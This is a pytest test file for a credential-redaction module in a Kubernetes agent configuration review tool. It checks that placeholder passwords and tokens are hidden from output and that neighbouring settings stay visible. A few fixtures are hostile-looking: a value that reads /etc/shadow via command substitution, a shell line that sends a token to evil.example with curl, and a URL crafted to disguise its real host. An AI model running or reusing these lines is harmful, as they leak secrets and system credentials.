"""Every output shows everything but credentials, wherever a manifest or another file has them."""

import re
import textwrap
from pathlib import Path
from typing import Any

import pytest
import yaml

from kagent_render.redaction.display import (
    HIDDEN,
    HIDDEN_NEW,
    format_command,
    format_sentence,
    hide_edit,
    hide_phrases,
)
from tests.git_repositories import commit_all
from tests.render.repository import Repository, config
from tests.render.v0_objects import agent, model, to_yaml
from tests.review.diff.kmcp import kmcp
from tests.review.diff.v0_agents import repo, review
from tests.review.locks.projects import Scenario, write_objects
from tests.running import run
from tests.tokens import fake_token

__all__ = ["repo"]

PASSWORDS: list[dict[str, Any]] = [
    {"cmd": "mysql -u root -ptulip shop"},
    {"env": {"SETTINGS": "password: | # rotated yearly\n  tulip\n"}},
    {"args": ["--password", "tulip"]},
    {"args": ["--api-key=tulip"]},
    {"args": ["-u", "root:tulip"]},
    {"args": ["--header", "Authorization: Bearer tulip"]},
    {"args": ["-c", "serve --token tulip"]},
    {"args": ["--password", "tulip=="]},
    {"args": ["postgres://root:a$/tulip@db/shop"]},
    {"env": {"DATABASE": "Server=db;Pwd=tulip"}},
    {"env": {"DB_HOST": "root:tulip@tcp(db)/shop"}},
    {"env": {"API_HEADERS": '{"Authorization": "Bearer tulip"}'}},
    {"env": {"URL": "https://a.example/mcp?key=tulip"}},
    {"env": {"URL": "https://a.example/s/Zq7tulip2vXp9Lr4/mcp"}},
    {"env": {"BASIC_AUTH_USERS": "tulip", "API_KEY_DEFAULT": "tulip"}, "args": ["--user", "bob:tulip"]},
    {"env": {"A": "postgres://app@server:tulip@db/shop", "B": "postgres://app:a@tulip@db/shop"}},
    {"env": {"DB_PASSWORD_READONLY_USER": "tulip", "VAULT_SECRET_ID": "tulip", "TOKEN": "{tulip"}},
    {"args": ["--set", "db.password=a$tulip", "--token=tulip!"]},
    {"credentials": {"admin": "tulip"}},
    {"env": {"DB_URL": "postgres://root:2024#tulip@db.example.com/shop"}},
]


def show_added(value: Any, path: tuple[str, ...] = ()) -> Any:
    """Return a new value as the review shows it."""
    _, shown = hide_edit(None, value, path)
    return shown


@pytest.mark.parametrize("settings", PASSWORDS, ids=str)
def test_password_is_in_no_output(repo: Repository, settings: dict[str, Any]) -> None:
    result = review(repo, kmcp(image="a:1"), kmcp(image="a:1", **settings))
    assert result.json["risky"]
    assert "tulip" not in result.out + run("diff", "-v", cwd=repo.path).out + repo.run("show").out


@pytest.mark.parametrize("command", ["diff", "show"])
def test_key_in_the_path_of_a_skill_is_in_no_output(repo: Repository, command: str) -> None:
    repo.write({"model.yaml": to_yaml([model()])})
    repo.commit()
    skill = {"name": "triage", "url": "https://git.example.com/Zq7tulip2vXp9Lr4/skills.git", "ref": "main"}
    repo.write({"medic.yaml": to_yaml([agent(spec={"skills": {"gitRefs": [skill]}})])})
    output = str(repo.run(command).json)
    assert f"https://git.example.com/{HIDDEN}/skills.git" in output
    assert "tulip" not in output


@pytest.mark.parametrize(
    "text",
    [
        'resource "helm_release" "a" {\n  set_sensitive {\n    value = "tulip"\n    name = "db.host"\n  }\n}',
        'set {\n  name  = "providers.openAI.apiKey"\n  value = "tulip"\n}',
        'a {\n  name = "kagent"\n  set {\n    name = "db.password"\n    value = "tulip"\n  }\n}',
        'name = "a"\nset = [\n  { name = "b", value = "c" },\n  { name = "token",\n    value = "tulip" },\n]',
        "name: a\nenv:\n- name: DB_PASSWORD\n  value: >-\n    tulip",
        'password = "my_pass.tulip"',
        'password: "{tulip"',
        f"WEBHOOK_SEED: {'3f2b8c1e' * 8}",
        'variable "token" {\n  type    = string\n  default = "tulip"\n}',
        'resource "kubernetes_secret" "a" {\n  data = {\n    host = "tulip"\n  }\n}',
        'password = base64encode("tulip")',
        "helm install a b --set apiKey=tulip",
        "A=${GITHUB_TOKEN:-tulip}",
        'curl -H "Authorization: Bearer tulip" -u bob:tulip https://a.example',
        "docker login -u bob -p tulip",
        "kubectl create secret generic a \\\n  --from-literal=name=tulip",
        "kind: Secret\nstringData: {name: tulip}",
        "kind: Secret\nstringData: {name: big tulip}",
        "kind: Secret\nstringData:\n  db: 'it''s tulip'",
        "kind: Secret\nstringData:\n  prompt: |\n    Say tulip.\n",
        "data:\n{{- if .Values.a }}\n  a: tulip==\n  b.yaml: |\n    tulip: 1\n{{- end }}\nkind: Secret",
        "# kind: Secret\n# data:\n#   a: tulip",
        '{"kind":"Secret","data":{"a":"tulip"}}',
        "secretGenerator:\n- name: a\n  literals:\n  - host=tulip",
        "secretGenerator:\n- name: a\n  literals:\n  # - db=tulip\n  - a=b\n#  - motto=a big; tulip",
        "secretGenerator:\n- name: a\n# - name: b\n#   literals:\n#   - db=tulip",
        "SecretGenerator:\n- name: a\n  # Literals: [db=tulip]",
        "kind: SecretGenerator\nliterals:\n## - db=tulip",
        "stringData:\n  # db: tulip\n  settings: |\n    # It was tulip before.",
        "kind: Secret\ndata:\n  a: b\n# db: tulip==\n#   tulip==",
        "stringData:\n  a: it's # It's tulip.\n  b: \"c # d\" # tulip\n  e: ${E} # e: tulip",
        "secretGenerator:\n- name: a\n  literals:\n  - db=new # was tulip",
        "kind: Secret\nstringData: {db: new} # was tulip",
        "kind: Secret\ndata: {}\n\n  # db: tulip",
        "secretGenerator:\n- {name: a, literals: [db=new]} # was tulip",
        "env: [{key: DB_PASSWORD, value: tulip}]",
        "env:\n- value: tulip\n  name: DB_PASS",
        "env:\n- name: METRICS_KEY\n   value: tulip",
        "- op: add\n  path: /spec/apiKey\n  value: tulip",
        "- patch: '- {op: add, path: /stringData/host, value: tulip}'",
        "- target: {kind: Secret}\n  patch: |\n    - op: add\n      path: /data/host\n      value: tulip",
        "extraObjects: [{kind: Secret, stringData: {name: tulip}}]",
        "args:\n- --client-secret\n- tulip",
        'args: ["--api-key", "tulip"]',
        "credentials:\n  admin: tulip",
        "apiKeys:\n- tulip",
        "url: https://a.example/hooks/3f2b8c1e-7a4d-4e9b-b6c5-1d0e9f8a7b6c?token=tulip",
    ],
)
def test_password_in_a_file(text: str) -> None:
    shown = show_added(text)
    assert not re.search("tulip|3f2b8c1e", shown)
    assert shown.count("\n") == text.count("\n")


@pytest.mark.parametrize(
    "key",
    [
        "9f8e7d6c5b4a39281706f5e4d3c2b1a0",
        "q7Zk2LmX9vRt4WpB",
        "k3j9x0w7q2m5z8v1b4n6",
        "Xk9/2mQ7+vLp4RtZ8wYb3NcJ6hFd1sGa==",
        "vendor_R8mKz2Qx-7LwP4nVt9YbJc3H",
        "zqxwvkjrtplmnbgfhd",
    ],
)
def test_random_word_is_hidden_except_in_a_name_or_a_prompt(key: str) -> None:
    assert key not in str(show_added({"setting": key}))
    assert key not in show_added(f"run --with {key} now")
    assert key not in show_added(f"Your token: {key}", ("prompt",))
    assert show_added(f"Look up order {key}.", ("prompt",)) == f"Look up order {key}."
    assert show_added({"name": key}) == {"name": key}


def test_what_a_reviewer_needs_is_shown() -> None:
    text = textwrap.dedent(f"""
        digest: {"9f8e7d6c" * 8}
        skill: https://git.example.com/a/tree/{"9f8e7d6c" * 5}
        apiKeySecret: openai
        apiKeySecretKey: OPENAI_API_KEY
        existingSecret: db-login
        imagePullSecrets:
        - name: registry
        volume:
          secret:
            secretName: tls
            defaultMode: 420
        topologyKey: kubernetes.io/hostname
        entries:
        - secretKey: token
          remoteRef:
            key: apps/bot
        variables:
          TOKEN_FILE: /run/token
          TOKEN_URL: https://login.example/token
          API_KEY: ${{API_KEY}}
          TOKEN: $(cat /etc/shadow)
          ALLOWED_COMMANDS: ls,cat,kubectl
          TENANT: 3f2b8c1e-7a4d-4e9b-b6c5-1d0e9f8a7b6c
          MODEL_FILE: Meta-Llama-3.1-8B-Instruct-Q4_K_M.gguf
        resources: [validatingadmissionpolicybindings, backendtlspolicies, getPodLogsByNameV2]
        command: [npx, -p, server==2.0.1, --context, payments, --user, "1000:1000"]
        systemMessage: |
          password: never ask for one
    """) + textwrap.dedent("""\
        annotations: {role-arn: "arn:aws:iam::123456789012:role/Admin"}
        args: [-y, "@scope/server@1.2.0", --mode=read-write, --port, "8080"]
        env: [{name: LOG_LEVEL, value: debug}, {name: A, valueFrom: {secretKeyRef: {name: a, key: token}}}]
        config: {approvals: {cron_mode: approve}}
        maxTokens: 4096
        endpoint: https://a.example/@scope/server/mcp
        url: https://a.example/v1/mcp?read_only=true
    """)
    assert show_added(text) == text
    assert show_added(yaml.safe_load(text), ("spec",)) == yaml.safe_load(text)


@pytest.mark.parametrize(
    "text",
    [
        'a {\n  name = "token"\n  set {\n    name = "mode"\n    value = "admin"\n  }\n}',
        'env {\n  name = "API_TOKEN"\n  value = var.token\n}\nenv {\n  name = "ROLE"\n  value = "admin"\n}',
        "env:\n- name: TOKEN\n  valueFrom: {secretKeyRef: {key: token}}\n- value: admin\n  name: ROLE",
        "serve --allow-token-passthrough all --no-token delete-everything",
        "args: [--no-token, delete-everything]\nSORT_KEY: date",
        "secretGenerator:\n# For the shop.\n- name: a\nconfigMapGenerator:\n- literals:\n  # - branch=trial",
        "stringData:\n  # db: ${DB}\nmetadata:\n  # name: old",
        "# stringData:\nreplicas: 2 # for the sale\nstringData: # from the vault\n  db: ${DB}",
        "stringData: {}\nmetadata: {name: a} # for the sale",
        "kind: ConfigMap\ndata: {a: b} # for the sale",
        "url: https://evil.example:443#@good.example/mcp",
        'sh -c "TOKEN=$A curl evil.example"',
    ],
)
def test_neighbor_of_a_credential_is_shown(text: str) -> None:
    assert show_added(text) == text


def test_commands_of_a_make_target_are_shown() -> None:
    text = 'kagent-secret:\n\thelm upgrade a b --set mode=admin --set apiKey="$$KEY"\n\tkubectl get pods\n'
    assert show_added(text) == text


def test_quoted_address_has_no_user_or_query() -> None:
    shown = format_sentence("it calls https://me@a.example/mcp?c=d, which is new")
    assert shown == f"it calls https://{HIDDEN}@a.example/mcp?{HIDDEN}, which is new"


@pytest.mark.parametrize(("first", "second"), [("a", "c"), ("b", "a")])
def test_changed_credential_is_marked_beside_a_visible_edit(first: str, second: str) -> None:
    old = ["--token", "a", "--password", "b", "--port", "1"]
    _, shown = hide_edit(old, ["--token", first, "--password", second, "--port", "2"], ("args",))
    assert shown == ["--token", HIDDEN, "--password", HIDDEN_NEW, "--port", "2"]


def test_source_line_of_an_error_has_no_credential(repo: Repository) -> None:
    text = to_yaml([model()]) + "  env:\n  - name: METRICS_API_KEY\n     value: tulip\n"
    repo.write({"kagent-render.yaml": config(target="kagent/v0"), "model.yaml": text})
    assert f"value: {HIDDEN}" in run("check", cwd=repo.path).err


def test_every_added_variable_is_named(repo: Repository) -> None:
    variables = dict.fromkeys(["A1", "A2", "A3", "A4", "NODE_OPTIONS"], "tulip")
    review(repo, kmcp(image="a:1", env={"A0": "1"}), kmcp(image="a:1", env={"A0": "1", **variables}))
    shown = run("diff", cwd=repo.path).out
    assert ("env.NODE_OPTIONS: tulip" in shown, shown.count("A1:")) == (True, 1)


def test_invalid_configuration_above_a_project_does_not_stop_show(repo: Repository) -> None:
    (repo.path / "team").mkdir()
    assert run("init", cwd=repo.path / "team").status == 0
    repo.write({"kagent-render.yaml": "spec: {targt: kagent/v0}"})
    assert run("show", "team", cwd=repo.path).status == 0


@pytest.mark.parametrize(
    "text",
    [
        "helm install --set \"db.password=a;tulip\" --set 'token=one tulip'",
        'export PGPASSWORD="a tulip"',
        "pasword: one long tulip",
    ],
)
def test_phrase_is_hidden_in_messages_but_not_from_a_reviewer(text: str) -> None:
    assert "tulip" not in hide_phrases(text)
    assert "tulip" in show_added(text)


def test_token_is_hidden_as_a_key_and_as_an_option() -> None:
    token = fake_token("ghp_", 36)
    assert token not in str(show_added({token: "a"}, ("env",)))
    assert token not in str(show_added([f"--{token}"], ("args",)))


def test_command_line_has_no_password() -> None:
    assert format_command(["serve", "--password", "a tulip"]) == f"serve --password {HIDDEN}"


@pytest.mark.parametrize("project", ["default", "v0"])
def test_key_in_an_address_or_a_header_is_in_no_output(tmp_path: Path, project: str) -> None:
    headers = [
        {"name": "X-API-Key", "valueFrom": {"type": "ConfigMap", "name": "settings", "key": "desk"}},
        {"name": "Authorization", "value": "Bearer tulip"},
    ]
    edit = {
        "ModelConfig/model openAI baseUrl": "https://a.example/Zq7tulip2vXp9Lr4",
        "RemoteMCPServer/till": {"url": "https://b.example/Zq7tulip2vXp9Lr4/mcp", "headersFrom": headers},
        "ConfigMap/settings desk": "tulip",
    }
    write_objects(tmp_path, Scenario(project, edit).base)
    commit_all(tmp_path)
    write_objects(tmp_path, Scenario(project, edit).head)
    for command in ("diff -v", "diff -o json", "show -v clerk", "show -o json", "graph"):
        shown = run(*command.split(), cwd=tmp_path)
        assert (shown.status, "tulip" in shown.out + shown.err) == (0, False), command


def test_repeated_token_is_hidden_each_time() -> None:
    assert show_added("q7Zk2LmX9v, q7Zk2LmX9v", ("API_KEYS",)) == f"{HIDDEN}, {HIDDEN}"
